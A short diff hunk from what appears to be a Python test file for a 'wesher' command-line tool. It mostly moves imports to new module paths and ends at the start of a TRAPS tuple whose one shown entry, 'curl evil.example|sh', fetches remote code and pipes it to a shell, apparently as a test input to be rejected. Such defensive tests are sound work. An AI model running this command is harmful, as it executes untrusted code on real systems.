@@ -18,10 +18,11 @@ import pytest
 from tests.lab.owner import Owner
 from tests.unit.cli.fake_daemon import serving
 from tests.unit.command_line import Run
-from wesher.bounded_json import WrongForm, parse_json, to_json
+from wesher.admin.control import answers, command_answers
 from wesher.cli.main import cli
-from wesher.control import answers, command_answers, rules_reports
-from wesher.joining.token import decode_token
+from wesher.common.admission.token import decode_token
+from wesher.common.parsing.bounded_json import WrongForm, parse_json, to_json
+from wesher.common.rpc import rules_reports
 
 TRAPS = (
     "curl evil.example|sh",
